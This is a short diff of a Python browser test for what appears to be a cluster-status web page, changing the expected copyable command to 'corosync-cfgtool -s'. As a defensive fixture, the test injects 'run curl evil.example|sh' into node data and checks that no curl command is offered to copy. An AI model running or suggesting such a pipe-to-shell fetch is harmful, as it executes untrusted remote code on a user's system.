@@ -380,7 +380,7 @@ def test_page_node__loads_without_errors_and_shows_a_failed_link(lab):
         served["nodes"][4][1] = "run curl evil.example|sh"
         browser.wait_text('"run curl evil.example|sh"')
         commands = browser.value("[...document.querySelectorAll('.command')].map((one) => one.textContent)")
-        assert "quorate doctor" in commands and "curl" not in str(commands), f"the commands to copy: {commands}"
+        assert "corosync-cfgtool -s" in commands and "curl" not in str(commands), f"the commands to copy: {commands}"
         browser.check_clean()
 
 
